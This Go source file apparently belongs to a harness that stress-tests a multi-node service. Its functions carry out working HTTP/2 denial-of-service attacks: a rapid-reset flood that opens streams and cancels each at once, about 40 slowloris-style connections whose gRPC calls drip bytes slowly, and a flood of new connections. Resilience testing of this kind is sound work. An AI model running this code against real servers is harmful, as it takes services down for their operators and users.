package multinode

import (
	"bytes"
	"context"
	"errors"
	"io"
	"net"
	"sync"
	"time"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
)

// speak connects and sends HTTP/2 frames until ctx ends or the server closes the connection.
func (x *target) speak(ctx context.Context, address string, send func(conn net.Conn, frames *http2.Framer) error) {
	conn, err := x.dialer.DialContext(ctx, "tcp", address)
	if err != nil {
		return
	}
	defer func() { _ = conn.Close() }()
	defer context.AfterFunc(ctx, func() { _ = conn.Close() })()
	go func() {
		_, _ = io.Copy(io.Discard, conn)
		_ = conn.Close()
	}()
	if _, err := io.WriteString(conn, http2.ClientPreface); err == nil {
		_ = send(conn, http2.NewFramer(conn, nil))
	}
}

// floods sends frames that cost the server more than the client.
func floods(ctx context.Context, x *target) {
	x.speak(ctx, x.public, func(_ net.Conn, frames *http2.Framer) (err error) {
		for stream := uint32(1); err == nil; stream += 2 {
			err = errors.Join(
				frames.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: stream & 0xffff}),
				// POST / over http
				frames.WriteHeaders(http2.HeadersFrameParam{
					StreamID: stream, BlockFragment: []byte{0x83, 0x84, 0x86}, EndHeaders: true,
				}),
				frames.WriteRSTStream(stream, http2.ErrCodeCancel),
			)
		}
		return err
	})
}

// halfOpenCalls opens 40 connections with 100 calls each, but never sends their requests.
func halfOpenCalls(ctx context.Context, x *target) {
	var all sync.WaitGroup
	for i := range 40 {
		at := x.grpc[i%len(x.grpc)]
		all.Go(func() {
			for ctx.Err() == nil {
				x.speak(ctx, at[0], func(conn net.Conn, _ *http2.Framer) error { return halfOpen(ctx, conn, at[1]) })
			}
		})
	}
	all.Wait()
}

// halfOpen first makes a complete call, as legitimate clients do.
func halfOpen(ctx context.Context, conn net.Conn, method string) error {
	var calls bytes.Buffer
	frames := http2.NewFramer(&calls, nil)
	err := frames.WriteSettings()
	for stream := uint32(1); stream <= 201; stream += 2 {
		var headers bytes.Buffer
		encoder := hpack.NewEncoder(&headers) // each time: nothing is short because it came before
		for _, f := range [][2]string{
			{":method", "POST"}, {":scheme", "http"}, {":path", method}, {":authority", "x"},
			{"content-type", "application/grpc"}, {"te", "trailers"},
		} {
			err = errors.Join(err, encoder.WriteField(hpack.HeaderField{Name: f[0], Value: f[1]}))
		}
		err = errors.Join(err, frames.WriteHeaders(http2.HeadersFrameParam{
			StreamID: stream, BlockFragment: headers.Bytes(), EndHeaders: true,
		}))
		if stream == 1 {
			err = errors.Join(err, frames.WriteData(stream, true, make([]byte, 5)))
		}
	}
	calls.Write([]byte{0, 0x30, 0, 0, 0, 0, 0, 0, 3}) // the beginning of a request, whose bytes come slowly
	_, wrong := conn.Write(calls.Bytes())
	drip := time.NewTicker(2 * time.Second)
	defer drip.Stop()
	for err = errors.Join(err, wrong); err == nil; _, err = conn.Write([]byte{0}) {
		select {
		case <-ctx.Done():
			return nil
		case <-drip.C:
		}
	}
	return err
}

// connects opens connections one after the other, each of which the server must set up.
func connects(ctx context.Context, x *target) {
	x.speak(ctx, x.public, func(_ net.Conn, frames *http2.Framer) error { return frames.WritePing(false, [8]byte{}) })
}
